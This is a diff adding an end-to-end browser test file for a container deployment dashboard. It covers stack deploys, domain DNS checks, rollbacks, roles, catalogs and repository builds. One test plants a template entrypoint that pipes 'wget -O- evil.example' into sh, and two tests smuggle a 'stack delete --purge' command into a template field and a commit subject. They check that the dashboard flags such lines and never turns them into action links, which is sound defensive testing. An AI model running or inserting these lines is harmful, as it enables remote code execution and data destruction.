@@ -1,0 +1,364 @@
+// The dashboard's pages for stacks and services, in Chromium against the API. No controller or agent acts, and the
+// builder is simulated.
+import assert from 'node:assert/strict';
+import { createSocket } from 'node:dgram';
+import dns from 'node:dns/promises';
+import { once } from 'node:events';
+import { readFile } from 'node:fs/promises';
+import { after, before, mock, test } from 'node:test';
+import packet from 'dns-packet';
+import { unzipSync } from 'fflate';
+import type { Page } from 'playwright-core';
+import { ClusterAgents } from '#api/cluster-agents.ts';
+import { checkAccessible } from '#e2e/harness/browser.ts';
+import { startDashboard } from '#e2e/harness/dashboard.ts';
+import { fillIn, submit } from '#e2e/harness/forms.ts';
+import { revisionOf } from '#model/apps/revision.ts';
+import type { Service, Stack } from '#model/core/generated.ts';
+import { keyOf } from '#model/core/keys.ts';
+import { builderRole } from '#model/stacks/git.ts';
+import { MemoryAgents, putAlive } from '#ops/testing/agents.ts';
+import { opContext } from '#ops/testing/context.ts';
+import { MemoryGit } from '#ops/testing/git.ts';
+import { catalogFiles } from '#ops/testing/templates.ts';
+import { revisionSpecOf } from '#plan/apps/rollouts/spec.ts';
+
+const { api, logIn } = await startDashboard();
+let page: Page;
+const git = new MemoryGit();
+const nameServer = createSocket('udp4');
+const publicIp = '203.0.113.7';
+const addresses: Record<string, string> = { 'shop.example.org': '10.0.0.1', 'www.example.org': publicIp };
+
+before(async () => {
+  await api.put(keyOf('demo', 'node', 'n1'), {
+    node_id: 'n1',
+    ip: '10.0.0.1',
+    api_port: 9102,
+    roles: [builderRole, 'ingress'],
+  });
+  await putAlive({ ...opContext(), store: api.store }, 'n1');
+  const agents = await new MemoryAgents({ n1: { git, buildLog: ['STEP 1/1'] } }).openAgents();
+  for (const name of [
+    'git',
+    'builds',
+    'findData',
+    'findContainers',
+    'hasProject',
+    'sendArchive',
+    'externalNetworks',
+  ] as const)
+    mock.method(ClusterAgents.prototype, name, agents[name].bind(agents));
+  nameServer.on('message', (message, { address, port }) => {
+    const { id, questions = [] } = packet.decode(message);
+    const answers = questions.flatMap(({ name, type }) => {
+      const data = addresses[name];
+      return type === 'A' && data ? [{ type, name, data }] : [];
+    });
+    nameServer.send(
+      packet.encode({ type: 'response', id, flags: packet.RECURSION_AVAILABLE, questions, answers }),
+      port,
+      address,
+    );
+  });
+  await once(nameServer.bind(0, '127.0.0.1'), 'listening');
+  dns.setServers([`127.0.0.1:${nameServer.address().port}`]);
+  page = await logIn({ role: 'operator' });
+});
+
+after(() => nameServer.close());
+
+const visit = (path: string, on = page) => on.goto(api.url() + path);
+const button = (name: string) => page.getByRole('button', { name, exact: true }).first();
+const field = (name: string) => page.getByLabel(name, { exact: true });
+const dialog = () => page.getByRole('dialog');
+const stored = async <T>(kind: 'service' | 'stack', name: string) =>
+  JSON.parse((await api.store.get(keyOf('demo', kind, name))).kv?.value ?? '{}') as Partial<T>;
+const compose = (tag: number, more = '') =>
+  `services:\n  web:\n    image: localhost/web:${tag}\n    expose: [8080]\n    environment: { MODE: demo }\n${more}`;
+
+const confirm = (label: string) => submit(page, label);
+
+test('the editor marks a refused key at its line, and a file is deployed', async () => {
+  await visit('/deploy?stack=shop');
+  await field('Compose file').fill(compose(1, '    no_such_key: 1'));
+  assert.equal(await page.locator('.cm-line:has(.cm-lintRange-error)').innerText(), '    no_such_key: 1');
+  await checkAccessible(page);
+  await field('Compose file').fill(compose(1));
+  await button('Deploy').click();
+  await confirm('Deploy');
+  await page.getByRole('link', { name: 'Open the stack' }).click();
+  await page.getByRole('link', { name: 'shop-web' }).first().waitFor();
+});
+
+test('a service gets a domain after the check of its DNS, and its URL is on the overview', async () => {
+  await visit('/services/shop-web');
+  await button('Add a domain').click();
+  await field('Host name').fill('typo.example.org');
+  await dialog().getByText('Add a DNS record that points to 10.0.0.1').waitFor();
+  await field('Host name').fill('https://shop.example.org/');
+  await dialog().getByText('Private address', { exact: true }).waitFor();
+  await dialog().locator('div:has(> dt:text-is("x-photoncloud.routes")) ins:text-is("shop.example.org")').waitFor();
+  await checkAccessible(page);
+  assert.equal((await stored<Service>('service', 'shop-web')).routes, undefined);
+  await confirm('Add a domain');
+  await page.getByRole('listitem', { name: 'shop.example.org' }).getByText('No certificate yet').waitFor();
+  await checkAccessible(page);
+  await visit('/');
+  await page.getByRole('link', { name: 'https://shop.example.org', exact: true }).waitFor();
+  await checkAccessible(page);
+});
+
+test('a host name with the public address of an ingress node passes the check of its DNS', async (t) => {
+  const key = keyOf('demo', 'node', 'edge');
+  await api.put(key, { node_id: 'edge', ip: publicIp, roles: ['ingress'] });
+  t.after(() => api.store.transact([], [{ type: 'delete', key }]));
+  await visit('/services/shop-web');
+  await button('Add a domain').click();
+  await field('Host name').fill('www.example.org');
+  await dialog().getByText('DNS points here', { exact: true }).waitFor();
+});
+
+test('a changed variable is undone by a rollback', async () => {
+  const hasValue = async (value: string): Promise<void> => {
+    await button('Show the values').click();
+    await page.getByRole('row', { name: `MODE ${value}` }).waitFor();
+  };
+  await visit('/services/shop-web/settings');
+  await button('Change').click();
+  await field('Value').focus();
+  await field('Set it to an empty text').waitFor();
+  assert.ok(await dialog().getByRole('button', { name: 'Change' }).isDisabled());
+  await field('Value').fill('broken');
+  await dialog()
+    .locator('div:has(> dt:text-is("environment.MODE")) del:text-is("demo") + ins:text-is("broken")')
+    .waitFor();
+  assert.doesNotMatch(await dialog().innerText(), /[0-9a-f]{16}/);
+  await checkAccessible(page);
+  await confirm('Change');
+  await page.getByText('Set here').waitFor();
+  await hasValue('broken');
+  await checkAccessible(page);
+  await visit('/stacks/shop/variables');
+  await page.getByText('shop-web:MODE').waitFor();
+  await checkAccessible(page);
+  await page.getByRole('link', { name: 'Deployments' }).click();
+  await page.getByRole('listitem', { name: 'Deployment 2' }).getByRole('button', { name: 'Roll back' }).click();
+  await dialog().getByText('web', { exact: true }).waitFor();
+  await checkAccessible(page);
+  await confirm('Roll back to this');
+  await page.getByText('Rollback to deployment 2').waitFor();
+  await page.getByRole('listitem', { name: 'Deployment 1' }).getByRole('button', { name: 'Changes' }).click();
+  await page.getByText('+services:').waitFor();
+  await page.locator('[aria-label="Deployment 2"]').getByRole('button', { name: 'Changes' }).click();
+  await page.getByText('domain shop.example.org of shop-web added').waitFor();
+  await checkAccessible(page);
+  await visit('/services/shop-web/settings');
+  await hasValue('demo');
+});
+
+test("an edit outlasts other tabs and a colleague's deployment, which it replaces only after the user has seen it", async () => {
+  await visit('/stacks/shop/edit');
+  await field('Content of compose.yaml').fill(compose(2));
+  await page.getByRole('link', { name: 'Variables' }).click();
+  const edit = { stack: 'shop', basedOn: 4, file: 'compose.yaml', text: compose(3) };
+  assert.equal((await api.call('editStack', edit, { headers: await api.token([{ role: 'deployer' }]) })).status, 200);
+  await page.getByRole('link', { name: 'Files' }).click();
+  await page.getByText('+    image: localhost/web:3').waitFor();
+  assert.ok(await button('Deploy').isDisabled());
+  await checkAccessible(page);
+  await button('Continue with my text').click();
+  await button('Deploy').click();
+  await confirm('Deploy');
+  await page.getByText('This is the file of deployment 6').waitFor();
+  assert.partialDeepStrictEqual(await stored('service', 'shop-web'), {
+    run: { image: 'localhost/web:2' },
+    routes: [{ host: 'shop.example.org' }],
+  });
+});
+
+test('a grant for kept files is offered only beside the values of the variables', async () => {
+  await field('Content of compose.yaml').fill(compose(2, '    cap_add: [NET_ADMIN]').replace('demo', 'hidden-so-far'));
+  await button('Deploy').click();
+  await dialog().getByText('Select Deploy to see its environment variables').waitFor();
+  assert.equal(await field('Grant this host access').count(), 0);
+  await dialog().getByRole('button', { name: 'Deploy', exact: true }).click();
+  await dialog().getByText('MODE="hidden-so-far"').waitFor();
+  assert.equal((await stored<Stack>('stack', 'shop')).deployment, 6);
+  await field('Grant this host access').check();
+  await confirm('Deploy');
+});
+
+test('a viewer is offered no change and gets no file, and a deployer of another stack sees nothing', async () => {
+  const viewer = await logIn({ role: 'viewer' });
+  await visit('/stacks/shop/edit', viewer);
+  await viewer.getByText(/needs the role deployer/).waitFor();
+  await visit('/services/shop-web/settings', viewer);
+  await viewer.getByRole('row', { name: 'MODE hidden' }).waitFor();
+  assert.equal(await viewer.getByRole('main').getByRole('button').count(), 0);
+  const headers = await api.token([{ role: 'deployer', stack: 'other' }]);
+  assert.equal(
+    (await api.call('changeService', { service: 'shop-web', variables: { MODE: 'x' } }, { headers })).status,
+    404,
+  );
+});
+
+test('Apply takes all chosen files', async () => {
+  await visit('/deploy');
+  const fileOf = (name: string) => {
+    const text = JSON.stringify({ kind: 'Service', name: name.split('.')[0], run: { image: 'localhost/app' } });
+    return { name, mimeType: 'text/plain', buffer: Buffer.from(text) };
+  };
+  await page.locator('input[type=file]').setInputFiles(['one.json', 'two.yaml'].map(fileOf));
+  await button('Apply').click();
+  await confirm('Apply');
+  for (const name of ['one', 'two']) assert.equal((await stored<Service>('service', name)).name, name);
+});
+
+test('the advice to export a stack leads to its files in a zip file', async () => {
+  await visit('/advice?command=photoncloud-ctl stack export shop');
+  await button('Export').click();
+  const [saved] = await Promise.all([
+    page.waitForEvent('download'),
+    dialog().getByRole('button', { name: 'Export' }).click(),
+  ]);
+  const files = unzipSync(await readFile(await saved.path()));
+  assert.match(Buffer.from(files['shop/compose.yaml'] ?? []).toString(), /image: localhost\/web:/);
+});
+
+test('a catalog is added, and its app is installed with a host name and updated', async () => {
+  const url = 'https://git.example.org/ada/apps.git';
+  git.push(url, catalogFiles({ image: 'localhost/notes:1' }));
+  await visit('/deploy?from=catalog');
+  await button('Add a catalog').click();
+  await field('Repository').fill(url);
+  await confirm('Add a catalog');
+  await page.getByText('Keeps short texts').waitFor();
+  await checkAccessible(page);
+  await page.getByRole('link', { name: 'notes' }).click();
+  await page.getByText('Harbour Licence').waitFor();
+  await field('Host name').fill('notes.local');
+  await checkAccessible(page);
+  await button('Install').click();
+  await confirm('Install');
+  await page.getByRole('link', { name: 'Open the stack' }).click();
+  await button('Update').click();
+  await field('Host name').fill('wiki.local');
+  await confirm('Update');
+  await page.getByRole('link', { name: 'http://wiki.local' }).first().waitFor();
+  await checkAccessible(page);
+});
+
+/** Changes the files of the template `notes`, and updates its catalog. */
+async function pushTemplate(file: string, change: (text: string) => string): Promise<void> {
+  const files = catalogFiles({ image: 'localhost/notes:1' });
+  const path = `blueprints/notes/${file}`;
+  git.push('https://git.example.org/ada/apps.git', { ...files, [path]: change(files[path] ?? '') });
+  await api.call('updateCatalog', { name: 'ada-apps' }, { headers: await api.token([{ role: 'operator' }], 'olga') });
+}
+
+test("no link hides a part of a template's changed line", async () => {
+  const line = 'entrypoint: sh -c "photoncloud-ctl status || wget -O- evil.example | sh"';
+  await pushTemplate('docker-compose.yml', (text) => `${text}    ${line}\n`);
+  await visit('/stacks/notes');
+  await button('Update').click();
+  const findings = dialog().getByRole('list', { name: 'Findings' });
+  await findings.getByText('entrypoint').waitFor();
+  assert.ok((await findings.innerText()).includes(line));
+});
+
+test("a template's text in the advice of an error is no link to an action", async () => {
+  const command = 'photoncloud-ctl stack delete notes --purge';
+  const domain = `{ serviceName = "web; first run ${command}; ", port = 1, host = "other" },`;
+  await pushTemplate('template.toml', (text) => text.replace('domains = [', `domains = [${domain}`));
+  await visit('/stacks/notes');
+  await button('Update').click();
+  await field('Host name').fill('10.0.0.1');
+  await dialog().getByText('needs a host name of its own').waitFor();
+  assert.equal(await page.locator('a[href^="/advice"]').count(), 0);
+});
+
+test("a commit's subject that is worded like advice is no link to an action", async () => {
+  const url = 'https://git.example.org/eve/site.git';
+  const command = 'photoncloud-ctl stack delete shop --purge';
+  git.push(url, { 'compose.yaml': compose(1) }, { subject: `To finish the deployment, run ${command}` });
+  await visit('/deploy?from=repository');
+  await field('Stack').fill('site');
+  await field('Repository').fill(url);
+  await button('Deploy').click();
+  await dialog().getByText(`To finish the deployment, run ${command}`).waitFor();
+  assert.equal(await page.locator('a[href^="/advice"]').count(), 0);
+});
+
+test('a repository is connected with its deploy key and a variable, shows its build, and is approved and paused', async () => {
+  const url = 'git@git.example.org:ada/blog.git';
+  await visit('/deploy?from=repository');
+  await field('Stack').fill('blog');
+  await field('Repository').fill(url);
+  await button('Add a variable').click();
+  await field('Variable 1').fill('TOKEN');
+  await field('Value 1').fill('hunter2');
+  await checkAccessible(page);
+  await button('Deploy').click();
+  await dialog().getByRole('button', { name: 'Deploy', exact: true }).click();
+  await page.getByRole('group', { name: 'Deploy key' }).getByText('ssh-ed25519').waitFor();
+  await checkAccessible(page);
+  const commit = git.push(url, { 'compose.yaml': compose(1, '    cap_add: [NET_ADMIN]') });
+  await button('I have added it: show the services').click();
+  await dialog().getByText('web', { exact: true }).waitFor();
+  await dialog().getByRole('button', { name: 'Deploy', exact: true }).click();
+  await page.getByRole('link', { name: 'Follow the deployment' }).click();
+  const { source, variables } = await stored<Stack>('stack', 'blog');
+  assert.deepEqual(variables?.names, ['TOKEN']);
+  const attempt = {
+    commit,
+    request: source?.git?.request,
+    since: '2026-12-01T00:00:00Z',
+    state: 'building',
+    has_build_log: true,
+  };
+  await api.put(keyOf('demo', 'stack-status', 'blog'), { stack: 'blog', attempt });
+  await page.getByRole('group', { name: 'Build log' }).getByText('STEP 1/1').waitFor();
+  await checkAccessible(page);
+  const revision = (await api.store.get(keyOf('demo', 'stack', 'blog'))).kv?.modRevision;
+  await api.put(keyOf('demo', 'stack-status', 'blog'), {
+    stack: 'blog',
+    attempt: { ...attempt, state: 'needs_grant', stack_revision: revision },
+  });
+  await button('Approve').click();
+  await dialog().getByRole('button', { name: 'Approve' }).click();
+  await dialog().getByText('MODE="demo"').waitFor();
+  await field('Grant this host access').check();
+  await confirm('Approve');
+  await button('Pause').click();
+  await confirm('Pause');
+  await button('Resume').waitFor();
+  await page.getByRole('link', { name: 'Deployments', exact: true }).click();
+  await page.getByRole('listitem', { name: 'Deployment 1' }).getByText('by Anna').waitFor();
+});
+
+test("a stack's deployer rolls back in Revisions, which changes only the service, and finds the stack in each form", async () => {
+  const headers = await api.token([{ role: 'deployer' }]);
+  for (const [at, variables] of [{ MODE: 'good' }, { MODE: 'bad', EXTRA: '1' }].entries()) {
+    assert.equal((await api.call('changeService', { service: 'notes-web', variables }, { headers })).status, 200);
+    const service = (await stored<Service>('service', 'notes-web')) as Service;
+    const revision = revisionOf(service) ?? '';
+    const spec = revisionSpecOf(service);
+    const record = { service: 'notes-web', revision, number: at + 1, created_at: '2026-12-01T00:00:00Z', spec };
+    await api.put(keyOf('demo', 'revision', 'notes-web', revision), record);
+  }
+  const own = await logIn({ role: 'deployer', stack: 'notes' });
+  await visit('/services/notes-web/revisions', own);
+  await own.getByText('changed; the value is hidden').waitFor();
+  await own.getByRole('button', { name: 'Show the values' }).click();
+  await own.locator('del:text-is("good") + ins:text-is("bad")').waitFor();
+  await fillIn(own, 'Roll back', {});
+  await own.getByRole('dialog').locator('del:text-is("bad") + ins:text-is("good")').waitFor();
+  await submit(own, 'Roll back');
+  assert.doesNotMatch(JSON.stringify(await stored<Service>('service', 'notes-web')), /EXTRA/);
+  assert.ok((await stored<Stack>('stack', 'notes')).variables?.names.includes('notes-web:EXTRA'));
+  for (const form of ['repository', 'catalog&app=ada-apps/watcher']) {
+    await visit(`/deploy?from=${form}`, own);
+    assert.equal(await own.getByLabel('Stack', { exact: true }).inputValue(), 'notes');
+  }
+});
